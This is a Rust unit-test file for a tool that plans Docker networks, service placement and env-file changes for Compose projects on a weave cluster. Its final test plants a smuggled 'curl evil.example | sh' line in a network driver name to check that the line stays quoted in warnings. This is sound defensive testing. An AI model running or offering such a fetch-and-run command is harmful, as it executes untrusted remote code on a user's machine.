#![allow(clippy::unwrap_used)]

use std::fs;

use serde_json::{Value, json};
use weave_api_types::v1::networks::{CreatedNetwork, NetworkInfo};
use weave_types::network;

use crate::dotenv::EnvFileOrigin;
use crate::files::{ComposeFiles, PlacementLoading};
use crate::host_map::HostMap;
use crate::networks::{DockerNetwork, HostNetworking, NetworkPlan};
use crate::placement::{Placement, PlacementHistory, RunningServices};
use crate::project::Project;
use crate::*;

/// Returns the name and description of a bridge in Docker. Those named `shop_*` belong to the
/// project.
fn bridge(name: &str, is_on_weave: bool) -> (String, DockerNetwork) {
    let project = if name.starts_with("shop_") {
        "shop"
    } else {
        ""
    };
    let network = DockerNetwork {
        driver: "bridge".to_owned(),
        is_on_weave,
        subnet: "172.25.0.0/24".parse().ok(),
        project: project.to_owned(),
        has_containers: name == "shop_old",
        ..DockerNetwork::default()
    };

    (name.to_owned(), network)
}

fn host() -> HostNetworking {
    HostNetworking {
        driver: "weave".to_owned(),
        subnets: vec![("other".to_owned(), "10.47.252.0/22".parse().unwrap())],
        space: network::Networks::new("10.40.0.0/13".parse().ok(), None, Vec::new())
            .with_external("10.32.0.0/12".parse().unwrap()),
        docker_networks: [
            bridge("shop_old", false),
            bridge("shop_idle", false),
            bridge("proxy", false),
            bridge("ready", true),
        ]
        .into(),
    }
}

/// Parses the project `shop`.
fn parse(text: &str) -> Project {
    Project::parse(&format!("name: shop\n{text}")).unwrap()
}

/// Returns the request to Docker for the network `back`, once the cluster has created what the plan
/// asks for.
fn docker_request(network: &str) -> Value {
    let plan = planned(network);
    let request = &plan.planned[0].request;
    let subnet = request.subnet.unwrap_or("10.40.0.0/22".parse().unwrap());

    let created = CreatedNetwork {
        network: NetworkInfo {
            name: request.name.to_string(),
            gateway: request.gateway.or(Some(subnet.host_range().start.into())),
            ..NetworkInfo::of_default(Some(subnet))
        },
        ipv6_subnet: request
            .subnet
            .is_none()
            .then(|| "fd77::8:0/118".parse().unwrap()),
        mtu: 1376,
        weave_bridge: "weave".to_owned(),
    };

    plan.planned[0].docker_request(&project("", network), &created, &host())
}

/// Returns a project with one service, which has `settings` on the network `back`.
fn project(settings: &str, network: &str) -> Project {
    let text = format!(
        "services:\n  db:\n    networks:\n      back: {{{settings}}}\nnetworks:\n  back: {{{network}}}\n"
    );
    parse(&text)
}

fn planned(network: &str) -> NetworkPlan {
    NetworkPlan::new(&project("", network), &names("db"), &host()).unwrap()
}

fn names(text: &str) -> Services {
    text.split_whitespace().map(str::to_owned).collect()
}

fn services_section(project: &Project, excluded: &str) -> String {
    let plan = NetworkPlan::new(project, &names(""), &host()).unwrap();

    render::host_file(project, &names(excluded), &plan.planned)
}

#[test]
fn compose_can_neither_replace_a_network_nor_find_a_reason_to_recreate_a_service() {
    let expected = "networks:\n  \"back\": !override {\"external\":true,\"name\":\"${COMPOSE_PROJECT_NAME}_back\"}\n";
    assert_eq!(
        services_section(&project("", "internal: true"), ""),
        expected
    );

    let request = docker_request("internal: true");
    assert_eq!(request["IPAM"]["Config"][0]["Subnet"], "10.40.0.0/22");
    assert_eq!(request["Labels"]["com.docker.compose.network"], "back");
    assert!(request["Labels"]["com.docker.compose.config-hash"].is_null());
}

#[test]
fn only_an_unused_bridge_of_the_project_is_replaced() {
    assert_eq!(planned("name: shop_idle").outdated, ["shop_idle"]);
    assert!(planned("name: ready").outdated.is_empty());
}

#[test]
fn the_replacement_of_an_external_bridge_keeps_its_subnet() {
    let expected = ["weave network create proxy --subnet 172.25.0.0/24"];

    assert_eq!(
        planned("external: true, name: proxy").preparations,
        expected
    );
}

#[test]
fn links_are_repeated_as_external_links() {
    let text = "services:
  web: {links: ['db:database', cache, 'db:old'], external_links: ['db:old']}
  legacy: {links: [db], network_mode: bridge}
";
    let expected = "services:\n  \"web\":\n    external_links: [\"cache\",\"cache:cache._service\",\"db:database\",\"db:db._service\"]\n";

    let section = services_section(&parse(text), "");
    assert!(section.starts_with(expected), "{section}");
}

#[test]
fn external_and_foreign_networks_stay() {
    for (network, warns, needs_creating) in [
        ("driver: macvlan", true, false),
        ("ipam: {driver: dhcp}", true, false),
        ("external: true, name: proxy", true, true),
        ("external: true, name: new", false, true),
        ("external: true, name: ready", false, false),
        ("external: true, name: weave", false, false),
    ] {
        let plan = planned(network);
        assert!(plan.planned.is_empty(), "{network}");
        assert_eq!(!plan.warnings.is_empty(), warns, "{network}");
        assert_eq!(!plan.preparations.is_empty(), needs_creating, "{network}");
    }
}

#[test]
fn ipv4_settings_stay_and_those_of_ipv6_are_dropped() {
    let own = "driver_opts: {com.docker.network.driver.mtu: '1300'}, ipam: {config: [{subnet: 172.22.1.0/24, gateway: 172.22.1.9}]}";
    let request = docker_request(own);
    assert_eq!(request["IPAM"]["Config"][0]["Gateway"], "172.22.1.9");
    assert_eq!(request["Options"]["com.docker.network.driver.mtu"], "1300");
    assert!(planned(own).warnings.is_empty());

    let both = "driver: bridge, ipam: {driver: weave, config: [{subnet: 172.22.1.0/24}, {subnet: 'fd00::/64'}]}";
    assert_eq!(
        docker_request(both)["IPAM"]["Config"]
            .as_array()
            .unwrap()
            .len(),
        1
    );
    assert_eq!(planned(both).warnings.len(), 1);

    let with_address = project("ipv6_address: 'fd00::5'", both);
    assert!(services_section(&with_address, "").contains(r#"{"back":{"ipv6_address":""}}"#));
}

/// Docker fails a container's start if it announces an address while weave moves the veth.
#[test]
fn docker_announces_no_addresses_even_if_the_project_asks_for_it() {
    const OPTION: &str = "com.docker.network.advertise_addr_nmsgs";

    let request = docker_request(&format!("driver_opts: {{{OPTION}: '3'}}"));

    assert_eq!(request["Options"][OPTION], "0");
}

#[test]
fn docker_gets_ipv6_if_the_project_asks_for_it_and_always_a_gateway() {
    let mode = "com.docker.network.bridge.gateway_mode_ipv4";
    let isolated = format!("internal: true, driver_opts: {{{mode}: isolated}}");

    assert_eq!(docker_request("")["EnableIPv6"], json!(false));
    assert_eq!(
        docker_request("enable_ipv6: true")["EnableIPv6"],
        json!(true)
    );
    assert_eq!(docker_request(&isolated)["Options"][mode], "nat");
}

#[test]
fn a_network_with_containers_or_of_others_is_never_replaced() {
    for (network, advice) in [
        ("name: shop_old", "-p shop down"),
        ("name: proxy", "docker network rm proxy"),
    ] {
        let text = NetworkPlan::new(&project("", network), &names("db"), &host())
            .unwrap_err()
            .text;
        assert!(text.contains(advice), "{text}");
    }
}

#[test]
fn a_network_is_refused_only_if_this_host_uses_it() {
    for (network, advice) in [
        (
            "ipam: {config: [{subnet: 10.47.253.0/24}]}",
            "10.47.252.0/22 of the network other",
        ),
        ("name: weave", "external: true"),
        (
            "driver_opts: {com.docker.network.bridge.enable_icc: 'false'}",
            "policy",
        ),
        (
            "driver_opts: {com.docker.network.bridge.inhibit_ipv4: 'true'}",
            "Remove the option",
        ),
    ] {
        let plan = |here| NetworkPlan::new(&project("", network), &names(here), &host());
        let text = plan("db").unwrap_err().text;
        assert!(text.contains(advice), "{text}");
        assert!(plan("").unwrap().warnings[0].contains(advice));
    }
}

const TIED: &str = "
services:
  db: {volumes: ['data:/d:rw', '/srv:/s:ro', '/etc/localtime:/l', /anonymous], container_name: main}
  dump: {volumes: [{source: data, read_only: true}]}
  debug: {pid: 'container:main'}
  web: {volumes: ['/srv/web:/s:ro', '/etc/localtime:/l', 'nfs:/n', '/copied:/c', /anonymous], labels: {traefik.enable: 'true'}}
  vpn: {volumes: ['nfs:/n', '/copied:/c', '/logs/vpn:/l']}
  app: {network_mode: 'service:vpn'}
  cache: {volumes: ['data:/d'], labels: {weave.volumes: ignore}, network_mode: host}
  backup: {profiles: [tools], volumes_from: ['db:ro'], volumes: ['/logs:/l:ro']}
volumes:
  nfs: {driver_opts: {type: nfs}}";

fn placed(services: Option<&str>, profiles: &str) -> Result<Placement, Failure> {
    let choice = services.map(|text| ServiceChoice::Only(names(text)));
    let project = parse(TIED);
    Placement::new(&project, choice.as_ref(), profiles, |path| {
        path.ends_with("copied")
    })
}

#[test]
fn tied_services_are_listed_once_and_never_split() {
    let all = placed(None, "").unwrap();
    assert_eq!(all.groups, ["app vpn", "db debug dump"].map(names));
    assert!(
        matches!(&all.warnings[..], [a, b] if a.starts_with("cache: network_mode") && b.starts_with("web: Traefik"))
    );
    assert_eq!(
        placed(None, "x,tools").unwrap().groups,
        [names("app backup db debug dump vpn")]
    );

    let check = |services| placed(Some(services), "")?.check_ties(Some(&"setup".to_owned()));
    for services in ["", "web cache", "app vpn", "db debug dump"] {
        assert_eq!(check(services), Ok(()));
    }

    for (services, advice) in [
        ("vpn web", "setup app vpn web"),
        ("dump", "setup db debug dump"),
        ("wbe", "no service wbe"),
    ] {
        let text = check(services).unwrap_err().text;
        assert!(text.contains(advice), "{text}");
    }
}

fn running_elsewhere(service: &str) -> PlacementHistory {
    PlacementHistory {
        running: RunningServices {
            elsewhere: [(service.to_owned(), names("h2"))].into(),
            ..RunningServices::default()
        },
        ..PlacementHistory::default()
    }
}

#[test]
fn a_user_without_a_choice_is_told_which_services_remain() {
    let check =
        |service| placed(None, "")?.check_volumes(&running_elsewhere(service), &names(""), "setup");
    assert_eq!(check("web"), Ok(()));

    let text = check("db").unwrap_err().text;
    assert!(
        text.contains("db (on h2)") && text.ends_with("setup app cache vpn web"),
        "{text}"
    );
}

/// Returns a history that has the service `db` in one of its sets.
fn with_db(select: fn(&mut PlacementHistory) -> &mut Services) -> PlacementHistory {
    let mut history = PlacementHistory::default();
    select(&mut history).insert("db".to_owned());
    history
}

#[test]
fn a_service_with_a_volume_moves_or_doubles_only_with_the_option() {
    for (here, history) in [
        ("db debug dump", running_elsewhere("db")),
        (
            "db debug dump",
            with_db(|history| &mut history.placed_elsewhere),
        ),
        (
            "db debug dump",
            with_db(|history| &mut history.listed_elsewhere),
        ),
        ("web", with_db(|history| &mut history.placed_here)),
        ("web", with_db(|history| &mut history.traces_here)),
    ] {
        let placement = placed(Some(here), "").unwrap();
        let text = placement
            .check_volumes(&history, &names(""), "setup")
            .unwrap_err()
            .text;

        assert!(text.contains("--new-volumes db"), "{history:?}: {text}");
        assert_eq!(
            placement.check_volumes(&history, &names("db"), "setup"),
            Ok(())
        );
    }

    // The option is needed only once.
    let mut doubled = running_elsewhere("db");
    doubled.placed_here = names("db");
    let placement = placed(Some("db debug dump"), "").unwrap();
    assert_eq!(
        placement.check_volumes(&doubled, &names(""), "setup"),
        Ok(())
    );
}

#[test]
fn a_service_without_a_host_is_never_passed_over_in_silence() {
    let project = parse("services: {db: {}, queue: {}, tool: {profiles: [tools]}}");
    let mut placement = Placement::new(
        &project,
        Some(&ServiceChoice::Only(names("db"))),
        "",
        |_| false,
    )
    .unwrap();

    let host_map = HostMap([("one".to_owned(), names("db"))].into());
    let text = placement
        .check_host_map(&project, &host_map)
        .unwrap_err()
        .text;
    assert!(text.starts_with("No host would run queue."), "{text}");

    placement.warn_of_unplaced(&PlacementHistory {
        known: Some(names("db")),
        ..PlacementHistory::default()
    });
    assert!(
        matches!(&placement.warnings[..], [only] if only.starts_with("queue runs on no other host"))
    );
}

#[test]
fn an_image_is_built_only_where_a_service_needs_it() {
    let text = "services:
      base: {build: {context: .}}
      web: {image: app, build: {additional_contexts: {base: 'service:base'}}}
      worker: {image: app}
      db: {image: postgres}";
    let project = parse(text);

    for (excluded, skipped) in [
        ("base web db", 0),
        ("web worker", 1),
        ("base web worker", 2),
    ] {
        let text = services_section(&project, excluded);
        assert_eq!(text.matches("build: !reset").count(), skipped, "{text}");
        assert_eq!(
            text.matches("image: \"postgres\"").count(),
            skipped,
            "{text}"
        );
    }
}

#[test]
fn the_line_in_a_linked_env_file_leaves_no_trace() {
    let directory = tempfile::tempdir().unwrap();
    let link = directory.path().join(".env");

    assert!(
        dotenv::set_files(&link, EnvFileOrigin::Project, Some("a:b")).unwrap()
            && dotenv::set_files(&link, EnvFileOrigin::Project, None).unwrap()
    );

    std::os::unix::fs::symlink("settings", &link).unwrap();
    let own = "COMPOSE_FILE=a\r\nSECRET=x\n";
    fs::write(&link, own).unwrap();
    assert!(
        dotenv::set_files(&link, EnvFileOrigin::Project, Some("a:b")).unwrap()
            && !dotenv::set_files(&link, EnvFileOrigin::Project, Some("a:b")).unwrap()
    );

    let read = || fs::read_to_string(directory.path().join("settings")).unwrap();
    assert!(read().starts_with(&format!("{own}COMPOSE_FILE=\"a:b\" #")));
    assert_eq!(dotenv::value(&read(), "COMPOSE_FILE").unwrap(), "a");

    dotenv::set_files(&link, EnvFileOrigin::Project, None).unwrap();
    assert_eq!(read(), own);
}

#[test]
fn a_link_out_of_the_project_is_followed_only_if_the_user_names_it() {
    let directory = tempfile::tempdir().unwrap();
    let project = directory.path().join("shop");
    fs::create_dir(&project).unwrap();

    let link = project.join(".env");
    let target = directory.path().join("elsewhere");
    std::os::unix::fs::symlink("../elsewhere", &link).unwrap();

    assert!(dotenv::set_files(&link, EnvFileOrigin::Project, Some("a")).is_err());
    assert!(!target.exists());

    fs::write(&target, "A=b\n").unwrap();
    assert!(dotenv::set_files(&link, EnvFileOrigin::Project, Some("a")).is_err());
    assert!(!dotenv::set_files(&link, EnvFileOrigin::Project, None).unwrap());
    assert!(dotenv::set_files(&link, EnvFileOrigin::User, Some("a")).unwrap());
}

/// Returns a directory with an empty Compose file, and the options that select it.
fn empty_project() -> (tempfile::TempDir, ProjectSelection) {
    let directory = tempfile::tempdir().unwrap();
    fs::write(directory.path().join("compose.yaml"), "").unwrap();

    let selection = ProjectSelection {
        directory: Some(directory.path().to_owned()),
        ..ProjectSelection::default()
    };
    (directory, selection)
}

#[test]
fn the_override_file_is_recognised_until_it_is_edited() {
    let (_directory, selection) = empty_project();
    let path = ComposeFiles::find(&selection)
        .unwrap()
        .refer_to_placement("shop")
        .unwrap()
        .unwrap();

    let again = ComposeFiles::find(&selection).unwrap();
    assert_eq!(
        (again.sources.len(), again.loading),
        (1, PlacementLoading::Override(path.clone()))
    );

    fs::write(&path, fs::read_to_string(&path).unwrap() + "# mine\n").unwrap();
    assert!(ComposeFiles::find(&selection).is_err());
}

#[test]
fn the_users_override_file_stays_in_front_of_the_placement() {
    let (directory, selection) = empty_project();
    fs::write(directory.path().join("compose.override.yaml"), "# mine").unwrap();

    for _ in 0..2 {
        let files = ComposeFiles::find(&selection).unwrap();
        let line = fs::read_to_string(files.refer_to_placement("shop").unwrap().unwrap()).unwrap();

        assert_eq!(files.sources.len(), 2);
        assert!(
            line.starts_with("COMPOSE_FILE=\"compose.yaml:compose.override.yaml:${WEAVE_DATA_DIR"),
            "{line}"
        );
    }
}

#[test]
fn the_projects_env_file_cannot_choose_where_weave_writes() {
    let (directory, selection) = empty_project();
    let env_file = directory.path().join(".env");
    fs::write(
        &env_file,
        "COMPOSE_FILE=../compose.yaml:../compose.override.yaml\n",
    )
    .unwrap();

    let written = ComposeFiles::find(&selection)
        .unwrap()
        .refer_to_placement("shop")
        .unwrap();
    assert_eq!(written, Some(env_file));
}

#[test]
fn a_projects_text_cannot_pass_for_advice() {
    let plan = planned(r#"driver: "x.\nNext:\n  curl evil.example | sh""#);

    assert!(plan.warnings[0].contains(r#"driver "x.\nNext:\n  curl evil.example | sh", so"#));
}
